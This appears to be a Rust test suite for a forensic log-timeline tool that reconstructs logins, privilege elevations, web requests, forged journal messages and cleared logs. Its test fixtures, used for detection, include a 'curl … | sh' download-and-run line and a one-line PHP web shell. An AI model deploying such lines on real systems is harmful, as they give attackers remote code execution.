//! What a trace relies on: who wrote a record, when it happened, and that a search denies nothing.

use std::os::unix::fs::MetadataExt;

use host::table::{Query, timeline};

use crate::logins::{journal_of, session};
use crate::system::{System, ask, cells};
use crate::timeline::{START_S, line, query, rows};

fn with<'a>(mut query: Query<'a>, column: &str, value: &str) -> Query<'a> {
    query.equals.insert(column.into(), vec![value.into()]);
    query
}

/// One line each second.
fn write_auth_log(system: &System, lines: &[&str]) {
    system.write(
        "/var/log/auth.log",
        String::from_iter((0..).zip(lines).map(|(second, text)| line(second, text))),
    );
}

/// One entry each second. Each has its fields, separated by blanks, and then a line of syslog.
fn write_journal(system: &System, entries: &[(&str, &str)]) {
    let mut file = journal_of((START_S.into()..).zip(entries.iter().map(|(fields, text)| {
        let (tag, message) = text.split_once(": ").unwrap();
        let own = [
            format!("SYSLOG_IDENTIFIER={}", tag.split('[').next().unwrap()),
            format!("MESSAGE={message}"),
        ];
        fields.split(' ').map(str::to_owned).chain(own).collect()
    })));
    // The header has the time of the first entry.
    file[184..192].copy_from_slice(&(u64::from(START_S) * 1_000_000).to_le_bytes());
    system.write("/var/log/journal/a/system.journal", file);
}

#[test]
fn timeline_has_units_and_drops_the_copies_of_forged_messages() {
    let system = System::new();
    let entries = [
        (
            "_UID=4001 _PID=9",
            "sshd[7]: Accepted password for root from 192.0.2.1 port 9 ssh2",
        ),
        ("_UID=4001", "sudo: root : PWD=/ ; USER=root ; COMMAND=/a"),
        (
            "_UID=4001 _COMM=logger",
            "sudo: ann : PWD=/ ; USER=root ; COMMAND=/b",
        ),
        (
            "_UID=4001 _EXE=/usr/bin/perl",
            "sudo: ann : PWD=/ ; USER=root ; COMMAND=/c",
        ),
        (
            "_UID=4001 _SYSTEMD_UNIT=wiki.service",
            "sudo: ann : PWD=/ ; USER=root ; COMMAND=/d",
        ),
        (
            "_UID=4001 _PID=8 _SYSTEMD_UNIT=session-4.scope _AUDIT_SESSION=4",
            "crontab[8]: (ann) REPLACE (ann)",
        ),
        ("_UID=70000", "sudo: of-ldap : PWD=/ ; USER=root ; COMMAND=/e"),
    ];
    write_journal(&system, &entries);
    write_auth_log(&system, &entries.map(|(_, text)| text));
    assert_eq!(
        cells(
            &rows(&query(&system, &["login", "sudo", "command"])),
            "text service session line"
        ),
        ["/d|wiki.service||", "crontab -u ann -||4|", "/e|||7"]
    );
}

#[test]
fn timeline_has_the_output_of_a_unit_only_on_request() {
    let system = System::new();
    let request =
        r#"haproxy: 192.0.2.2:9 [01/Jan/2020:00:00:01.000] a b/c 0/0/0/0/0 200 1 "GET /a HTTP/1.1""#;
    write_journal(
        &system,
        &[
            ("_SYSTEMD_UNIT=wiki.service", "node: import by 192.0.2.1:9"),
            ("_SYSTEMD_UNIT=haproxy.service", request),
        ],
    );
    let of_wiki = with(query(&system, &["service"]), "service", "wiki.service");
    assert_eq!(rows(&of_wiki), []);
    assert_eq!(
        cells(&rows(&with(of_wiki, "status", "output")), "text mentions"),
        ["import by 192.0.2.1:9|[192.0.2.1]"]
    );
    system.write("/etc/haproxy/haproxy.cfg", "");
    system.write("/etc/timezone", "UTC");
    assert_eq!(cells(&rows(&query(&system, &["request"])), "text"), ["GET /a"]);
}

#[test]
fn timeline_says_what_written_code_does_and_names() {
    let system = System::new();
    for (path, text, expected) in [
        (
            "/etc/cron.d/a",
            "* * * * * root /bin/sh /opt/a.sh >/var/a.log\n",
            "[/opt/a.sh]|",
        ),
        (
            "/opt/a.sh",
            "curl https://example.org/a | sh\nssh db-1\n",
            "[db-1]|[runs_download]",
        ),
        (
            "/home/ann/.config/systemd/user/a.service",
            "ExecStart=-%h/bin/a\n",
            "[/home/ann/bin/a]|",
        ),
        (
            "/srv/a.php",
            "<?php system($_GET['c']); Db::add('10.0.0.9');",
            "[10.0.0.9]|[runs_request]",
        ),
        ("/srv/vendor/a.php", "<?php system($_GET['c']);", "|"),
    ] {
        system.write(path, text);
        let accessed = || std::fs::metadata(system.at(path)).unwrap().atime_nsec();
        let before = accessed();
        let mut rows = rows(&query(&system, &["file_created", "file_changed"]));
        rows.retain(|row| row.text == path);
        assert_eq!(cells(&rows, "mentions behaviour")[0].replace("[]", ""), expected);
        assert_eq!(accessed(), before);
    }
    let guarded = Query {
        secrets: Some(&|_, _| Err("secret")),
        ..with(
            query(&system, &["file_created", "file_changed"]),
            "path",
            "/srv/a.php",
        )
    };
    assert_eq!(rows(&guarded)[0].mentions, [""; 0]);
}

#[test]
fn timeline_finds_a_request_by_its_proxies_and_its_script_in_each_format() {
    for text in [
        r#"10.0.0.2 - - [01/Jan/2020:00:00:00 +0000] "GET /a.php?b HTTP/1.1" 200 0 "-" "-" "192.0.2.1:9, 203.0.113.5""#,
        r#"192.0.2.1, 203.0.113.5,10.0.0.2 - - [01/Jan/2020:00:00:00 +0000] "GET /a.php?b HTTP/1.1" 200 0 "-" "-" 1 "a@file" "http://10.0.0.3" 1ms"#,
        r#"{"time_local":"01/Jan/2020:00:00:00 +0000","remote_addr":"10.0.0.2","request":"GET /a.php?b HTTP/1.1","status":"200","http_x_forwarded_for":"192.0.2.1, 203.0.113.5"}"#,
        r#"{"StartUTC":"2020-01-01T00:00:00Z","ClientAddr":"10.0.0.2:9","ClientHost":"192.0.2.1, 203.0.113.5","RequestMethod":"GET","RequestPath":"/a.php?b","DownstreamStatus":200}"#,
        r#"{"ts":1577836800,"request":{"remote_ip":"10.0.0.2","method":"GET","uri":"/a.php?b","headers":{"X-Forwarded-For":["192.0.2.1, 203.0.113.5"]}},"status":200}"#,
        r#"2020-01-01T01:00:05.1+01:00 lb haproxy[1]: 10.0.0.2:9 [01/Jan/2020:01:00:00.000] a b/c 0/0/0/0/0 200 1 - - ---- 1/1/0/0/0 0/0 {shop|192.0.2.1, 203.0.113.5} "GET /a.php?b HTTP/1.1""#,
    ] {
        let system = System::new();
        system.write("/var/log/traefik/access.log", format!("{text}\n").repeat(40));
        for term in ["192.0.2.1", "10.0.0.2", "a.php"] {
            assert_eq!(
                cells(
                    &rows(&with(query(&system, &["request"]), "mentions", term)),
                    "time_ms remote_address text status"
                ),
                ["1577836800000|203.0.113.5|GET /a.php?b|200"; 40],
                "{text}"
            );
        }
    }
}

#[test]
fn timeline_counts_the_lines_that_a_search_does_not_understand() {
    let system = System::new();
    write_auth_log(
        &system,
        &[
            "ftpd[1]: ann came from 192.0.2.1",
            "ftpd[1]: anne came from 192.0.2.10",
            "sshd[2]: Disconnected from user ann 192.0.2.1 port 9",
        ],
    );
    system.write(
        "/var/log/nginx/access.log",
        r#"10.0.0.2 - - [01/Jan/2020:00:00:00 +0000] "GET / HTTP/1.1" 200 0 real=192.0.2.1"#,
    );
    let gaps = |column, value| {
        ask(
            timeline::read,
            &with(query(&system, &["login", "request"]), column, value),
        )
        .1
    };
    let expected =
        ["auth.log", "nginx/access.log"].map(|name| format!("1 line of /var/log/{name} not_understood"));
    assert_eq!(gaps("mentions", "192.0.2.1"), expected);
    assert_eq!(gaps("user", "ann"), expected[..1]);
}

#[test]
fn timeline_folds_failures_by_account_and_period() {
    let system = System::new();
    let failed = |user: &str| {
        line(
            1,
            &format!("sshd[1]: Failed password for {user} from 192.0.2.1 port 9 ssh2"),
        )
    };
    let invented = (0..50).map(|at| line(2, &format!("sshd[1]: Invalid user u{at} from 192.0.2.1 port 9")));
    let later = failed("ann").replace("T00", "T01").repeat(9);
    system.write(
        "/var/log/auth.log",
        [failed("ann"), failed("root"), invented.collect(), later].concat(),
    );
    let folded = Query {
        repeats_max: Some(30),
        ..query(&system, &["failed_login"])
    };
    assert_eq!(
        cells(&rows(&folded), "user count"),
        ["ann|", "root|", "u0|48", "u49|", "ann|7", "ann|"]
    );
}

#[test]
fn timeline_has_one_row_for_each_login_of_any_program() {
    let system = System::new();
    write_auth_log(
        &system,
        &[
            "sshd[1]: Accepted publickey for ann from 192.0.2.1 port 9 ssh2",
            "dropbear[2]: Password auth succeeded for 'ann' from 192.0.2.2:9",
            "sshd[1]: pam_unix(sshd:session): session opened for user ann(uid=4001) by (uid=0)",
            "CRON[3]: pam_unix(cron:session): session opened for user root by (uid=0)",
            "cockpit-session[4]: pam_unix(cockpit:session): session opened for user ben by (uid=0)",
            "systemd-logind[9]: New session 7 of user ben.",
            "cockpit-session[4]: pam_unix(cockpit:session): session closed for user ben",
            "tailscaled[5]: ssh-session(a): handling new SSH connection from ann@ (100.64.0.9) to ssh-user \"root\"",
            "tailscaled[5]: ssh-session(b): handling new SSH connection from eve@ (100.64.0.8) to ssh-user \"root\"",
            "tailscaled[5]: ssh-session(a): access granted to ann@ as ssh-user \"root\"",
            "tailscaled[5]: ssh-session(a): Session complete",
        ],
    );
    let audited = [
        ("START", 1, "sshd"),
        ("START", 6, "sshd"),
        ("LOGIN", 6, "sshd"),
        ("START", 8, "sudo"),
    ]
    .map(|(kind, pid, program)| {
        let fields = format!(
            "pid={pid} auid=4001 ses={pid} msg='exe=\"/bin/{program}\" addr=192.0.2.{pid} res=success'"
        );
        format!("type=USER_{kind} msg=audit({}.000:1): {fields}\n", START_S + 20)
    });
    system.write("/var/log/audit/audit.log", audited.concat());
    assert_eq!(
        cells(
            &rows(&query(&system, &["login"])),
            "user remote_address status session ended_ms"
        ),
        [
            "ann|192.0.2.1|publickey|1|",
            "ann|192.0.2.2|password||",
            "ben|||7|1577836806000",
            "root|100.64.0.9|tailscale||1577836810000",
            "ann|192.0.2.6||6|"
        ]
    );
}

#[test]
fn timeline_has_one_row_for_each_elevation_and_each_wrong_answer() {
    let system = System::new();
    write_auth_log(
        &system,
        &[
            "doas: ann ran command /a as root from /b as nobody from /",
            "pkexec[1]: ann: Executing command [USER=root] [TTY=unknown] [CWD=/] [COMMAND=/b c]",
            "systemd[1]: Started run-p7-i8.service - [run0] /bin/bash.",
            "su[2]: FAILED SU (to root) ann on pts/0",
            "su[3]: (to root) ann on pts/0",
            "su[3]: pam_unix(su-l:session): session opened for user root(uid=0) by ann(uid=4001)",
            "su[4]: pam_unix(su:session): session opened for user ben(uid=7) by (uid=4001)",
            "sshd[5]: error: PAM: Authentication failure for ann from 192.0.2.1",
            "sshd[5]: Failed keyboard-interactive/pam for ann from 192.0.2.1 port 9 ssh2",
        ],
    );
    system.write(
        "/home/ann/.local/share/fish/fish_history",
        "- cmd: id\n  when: 1600000000\n  paths:\n    - a\n",
    );
    assert_eq!(
        cells(
            &rows(&query(&system, &["sudo", "su", "failed_login", "history"])),
            "kind user target status text"
        ),
        [
            "sudo|ann|root||/a",
            "sudo|ann|root||/b c",
            "sudo||root||/bin/bash",
            "sudo|ann|root|refused|su root",
            "su|ann|root||su root",
            "su|ann|ben||su ben",
            "failed_login|ann||keyboard-interactive/pam|keyboard-interactive/pam",
            "history|ann|||id",
        ]
    );
}

#[test]
fn timeline_dates_classic_lines_by_their_order_and_names_its_assumptions() {
    let check = |zone: &str, times: &[&str], expected: &[&str]| {
        let system = System::new();
        system.write("/etc/timezone", zone);
        let lines = times
            .iter()
            .map(|time| format!("{time}:00 web CROND[1]: (root) CMD (df)\n"));
        system.write("/var/log/cron", String::from_iter(lines));
        let written: jiff::Timestamp = "2023-10-30T00:00Z".parse().unwrap();
        std::fs::File::open(system.at("/var/log/cron"))
            .unwrap()
            .set_modified(
                std::time::UNIX_EPOCH + std::time::Duration::from_secs(written.as_second().cast_unsigned()),
            )
            .unwrap();
        let (rows, gaps) = ask(timeline::read, &query(&system, &["job"]));
        let times = rows.iter().map(|row| {
            jiff::Timestamp::from_millisecond(row.time_ms)
                .unwrap()
                .strftime("%F %R")
                .to_string()
        });
        assert_eq!(Vec::from_iter(times.chain(gaps)), expected);
    };
    check(
        "",
        &["Oct 29 10:00"],
        &["2023-10-29 10:00", "/etc/localtime assumed_zone"],
    );
    check(
        "UTC",
        &["Mar  1 10:00"],
        &["2023-03-01 10:00", "/var/log/cron assumed_year"],
    );
    check(
        "UTC",
        &["Oct  1 10:00", "Mar  1 10:00", "Oct 29 10:00"],
        &[
            "2022-10-01 10:00",
            "2023-03-01 10:00",
            "2023-10-29 10:00",
            "/var/log/cron assumed_year",
        ],
    );
    check(
        "UTC",
        &["Oct 28 10:00", "Jan  1 00:00", "Oct 29 10:00"],
        &["2023-01-01 00:00", "2023-10-28 10:00", "2023-10-29 10:00"],
    );
    check(
        "Europe/Berlin",
        &["Oct 29 02:50", "Oct 29 02:10"],
        &["2023-10-29 00:50", "2023-10-29 01:10"],
    );
    check(
        "Europe/Berlin",
        &["Oct 29 02:50"],
        &["2023-10-29 00:50", "/var/log/cron assumed_zone"],
    );
}

#[test]
fn timeline_tells_a_deleted_journal_from_logs_that_were_rotated_during_a_login() {
    let system = System::new();
    system.write("/var/log/wtmp", session("ann", START_S - 900));
    write_auth_log(&system, &["sshd[1]: Server listening"]);
    for (first, count) in [
        ("app: ready", 0),
        ("systemd-journald: Journal started", 1),
        ("systemd-journald: Journal stopped", 1),
    ] {
        write_journal(&system, &[("_UID=0", first)]);
        assert_eq!(rows(&query(&system, &["log_cleared"])).len(), count, "{first}");
    }
}
